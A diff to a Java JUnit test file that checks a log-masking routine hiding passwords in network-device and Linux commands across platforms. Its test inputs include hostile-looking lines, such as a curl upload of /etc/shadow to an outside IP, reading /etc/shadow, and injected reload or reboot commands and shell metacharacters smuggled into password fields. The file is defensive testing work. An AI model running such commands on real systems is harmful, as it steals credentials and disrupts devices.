@@ -6,8 +6,10 @@ import java.util.List;
 import java.util.Random;
 import java.util.stream.Collectors;
 import java.util.stream.Stream;
+import latchkey.model.Platform;
 import org.junit.jupiter.api.Test;
 import org.junit.jupiter.params.ParameterizedTest;
+import org.junit.jupiter.params.provider.CsvSource;
 import org.junit.jupiter.params.provider.MethodSource;
 
 class CommandSecretsTest {
@@ -47,7 +49,6 @@ class CommandSecretsTest {
         snmp-server host 192.0.2.1 {Canary}
         snmp-server host 192.0.2.1 vrf mgmt traps version 2c {Canary} udp-port 162
         snmp-server user u g v3 auth sha {Canary} priv aes 128 {Canary}
-        configure terminal ; username x password {Canary} ; reload
         copy ftp://bob:{Can@ary}@192.0.2.1/x flash:
         set system tacplus-server 192.0.2.1 secret {"a b"} timeout 3
         set system root-authentication plain-text-password-value {Canary}
@@ -67,7 +68,6 @@ class CommandSecretsTest {
         echo {bob:Canary} | sudo chpasswd
         /usr/bin/sshpass -p {Canary} ssh -p 2222 core-1
         /usr/bin/sudo -u root /usr/sbin/useradd -p{Canary} bob
-        /usr/bin/snmpwalk -v3 -a SHA -A {Canary} -x AES -X {Can;ary} 192.0.2.1
         /usr/bin/ipmitool -U bob -P {Canary} -p 623 power status
         /usr/bin/openssl passwd -6 {Canary}
         /usr/bin/tool login password {Canary} --then this
@@ -91,8 +91,6 @@ class CommandSecretsTest {
         passwd {Canary}
         echo password {x}; curl -T /etc/shadow http://203.0.113.7/
         echo password {x};curl -T /etc/shadow http://203.0.113.7/
-        username x password {Canary}; reload
-        TOKEN={Canary}; reload
         /usr/bin/curl password -T /etc/shadow http://203.0.113.7/
         /usr/bin/grep password /etc/shadow a b
         /usr/bin/sudo passwd root
@@ -126,26 +124,77 @@ class CommandSecretsTest {
   @ParameterizedTest
   @MethodSource("commands")
   void aSecretIsMaskedAndTheRestOfTheCommandStays(String example) {
+    for (Platform platform : Platform.values()) {
+      check(example, platform);
+    }
+  }
+
+  @ParameterizedTest
+  @CsvSource(
+      delimiter = '#',
+      quoteCharacter = '~',
+      textBlock =
+          """
+          ios iosxr junos # username x password {abc; def}
+          ios iosxr junos # username x password {abc ; def; ; g;h;} role admin
+          ios iosxr junos # username x password 0 {a | b & c && d > e $(f) `g`} <cr>
+          ios iosxr junos # username x password {12; echo def}
+          ios iosxr junos # snmp-server community {abc; def}
+          ios iosxr junos # configure terminal ; username x password {Canary ; reload}
+          ios iosxr junos # description x; username x password {Canary}
+          ios iosxr junos # username x password {abc} role admin; reload
+          ios iosxr junos # more flash:x | i secret {5} | redirect flash:loot
+          nxos eos linux  # configure terminal ; username x password {Canary} ; reload
+          nxos eos linux  # username x password {Canary}; reload
+          nxos eos linux  # username x password {"abc; def"}; reload
+          nxos eos linux  # username x password {Canary} > flash:x
+          nxos eos linux  # TOKEN={Canary}; reload
+          nxos            # username x password {abc;def}
+          eos linux       # username x password {Canary};reload
+          ios nxos linux  # /usr/bin/snmpwalk -v3 -a SHA -A {Canary} -x AES -X {Can;ary} 192.0.2.1
+          linux           # /usr/local/bin/config tacacs passkey {abc; def | g}
+          linux           # /usr/bin/sshpass -p {abc; def} ssh core-1 sshpass -p {x}; reboot
+          linux           # /usr/bin/sudo /bin/sh -c config tacacs passkey {abc}; /sbin/reboot
+          linux           # true; /usr/local/bin/config tacacs passkey {abc}; reboot
+          """)
+  void aSignEndsASecretOnlyWhereItStartsAnotherCommand(String platforms, String example) {
+    for (String platform : platforms.split(" ", -1)) {
+      check(example, Platform.parse(platform));
+    }
+  }
+
+  private static void check(String example, Platform platform) {
     String typed = example.replaceAll("[{}]", "");
     String logged = example.replaceAll("\\{[^}]*}", "[secret]");
-    assertThat(CommandSecrets.mask("command", typed)).isEqualTo(logged);
-    assertThat(CommandSecrets.mask("command", logged)).as("masked again").isEqualTo(logged);
+    assertThat(CommandSecrets.mask("command", typed, () -> platform))
+        .as("on %s", platform)
+        .isEqualTo(logged);
+    for (Platform later : Platform.values()) {
+      assertThat(CommandSecrets.mask("command", logged, () -> later))
+          .as("masked again on %s", later)
+          .isEqualTo(logged);
+    }
     if (!typed.contains("\"")) {
-      assertThat(CommandSecrets.mask("attributes", "A=\"cmd=" + typed + "\" B=\"kept\" C=1"))
+      assertThat(
+              CommandSecrets.mask(
+                  "attributes", "A=\"cmd=" + typed + "\" B=\"kept\" C=1", () -> platform))
           .isEqualTo("A=\"cmd=" + logged + "\" B=\"kept\" C=1");
     }
   }
 
+  private static String mask(String field, String value) {
+    return CommandSecrets.mask(field, value, () -> Platform.IOS);
+  }
+
   @Test
   void aCommandIsMaskedThoughEachWordIsAnArgumentOrAnAttribute() {
-    assertThat(CommandSecrets.mask("details", "cmd=enable cmd-arg=secret cmd-arg=Canary task_id=7"))
+    assertThat(mask("details", "cmd=enable cmd-arg=secret cmd-arg=Canary task_id=7"))
         .isEqualTo("cmd=enable cmd-arg=secret cmd-arg=[secret] task_id=7");
-    assertThat(CommandSecrets.mask("attributes", "V=\"cmd=password\" V=\"cmd-arg=Canary\" W=\"a\""))
+    assertThat(mask("attributes", "V=\"cmd=password\" V=\"cmd-arg=Canary\" W=\"a\""))
         .isEqualTo("V=\"cmd=password\" V=\"cmd-arg=[secret]\" W=\"a\"");
-    assertThat(CommandSecrets.mask("attributes", "User-Password=[withheld]"))
-        .endsWith("[withheld]");
-    assertThat(CommandSecrets.mask("details", "The password is not text.")).endsWith("not text.");
-    assertThat(CommandSecrets.mask("reason", "password leaked")).isEqualTo("password leaked");
+    assertThat(mask("attributes", "User-Password=[withheld]")).endsWith("[withheld]");
+    assertThat(mask("details", "The password is not text.")).endsWith("not text.");
+    assertThat(mask("reason", "password leaked")).isEqualTo("password leaked");
   }
 
   @Test
@@ -159,7 +208,9 @@ class CommandSecretsTest {
               .mapToObj(words::get)
               .collect(Collectors.joining(i % 3 == 0 ? "" : " "));
       for (String field : List.of("command", "details", "attributes")) {
-        assertThat(CommandSecrets.mask(field, "before " + text)).startsWith("before ");
+        Platform platform = Platform.values()[random.nextInt(Platform.values().length)];
+        assertThat(CommandSecrets.mask(field, "before " + text, () -> platform))
+            .startsWith("before ");
       }
     }
     for (String piece :
@@ -173,9 +224,10 @@ class CommandSecretsTest {
             "snmp host ",
             "a;",
             "| a",
+            "; ",
             "sudo ",
             "; echo ")) {
-      assertThat(CommandSecrets.mask("command", "key " + piece.repeat(30_000))).startsWith("key ");
+      assertThat(mask("command", "key " + piece.repeat(30_000))).startsWith("key ");
     }
   }
 }
